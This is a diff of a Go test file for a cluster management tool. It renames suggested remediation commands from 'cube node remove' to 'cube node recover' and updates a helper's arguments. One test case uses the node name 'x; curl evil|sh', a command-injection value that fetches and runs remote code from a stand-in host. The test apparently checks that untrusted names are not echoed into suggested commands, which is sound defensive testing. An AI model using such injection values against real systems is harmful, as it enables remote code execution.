@@ -88,18 +88,18 @@ type fault struct {
 
 func faults() []fault {
 	return []fault{
-		{"warning server s3", "cannot connect", "'cube node remove s3'", func(c cluster) {
+		{"warning server s3", "cannot connect", "'cube node recover s3'", func(c cluster) {
 			c.s3.Server, c.s3.Facts = api.ServerStatus{Name: "s3", Trouble: "cannot connect"}, nil
 			c.s3.Error = "refused"
 			c.s2.Facts.Unreachable = []string{c.s3.ID}
 			c.problem(wording.ServerDownProblem(c.Status, &c.s3.Server))
 		}},
-		{"error node n1", "can't reach", "'cube node remove n1'", func(c cluster) {
+		{"error node n1", "can't reach", "'cube node recover n1'", func(c cluster) {
 			c.n1.Node.Status, c.n1.Facts, c.n1.Gossip = api.NodeDown, nil, api.MemberFailed
-			c.problem(wording.NodeDownProblem(c.n1.Node, false, false))
+			c.problem(wording.NodeDownProblem(c.n1.Node, "n1"))
 		}},
-		{"error node x; curl evil|sh", "can't reach", "'cube node remove NODE'", func(c cluster) {
-			c.problem(wording.NodeDownProblem(&api.Node{Name: "x; curl evil|sh"}, false, false))
+		{"error node x; curl evil|sh", "can't reach", "'cube node recover NODE'", func(c cluster) {
+			c.problem(wording.NodeDownProblem(&api.Node{Name: "x; curl evil|sh"}, "x; curl evil|sh"))
 		}},
 		{"error job web", "crashed", "'cube cluster status'", func(c cluster) {
 			c.problem(api.Problem{Object: api.ProblemJob, Name: "web", Severity: api.SeverityError, Reason: "crashed"})
@@ -376,7 +376,7 @@ func TestGrouping(t *testing.T) {
 		if i < 100 {
 			n.Facts.Memory = model.Utilization{Used: 99*gib + uint64(i)*mib, Total: 100 * gib}
 		} else if i < 130 {
-			f.Status.Problems = append(f.Status.Problems, wording.NodeDownProblem(n.Node, false, false))
+			f.Status.Problems = append(f.Status.Problems, wording.NodeDownProblem(n.Node, n.Name))
 		}
 	}
 	var got []string
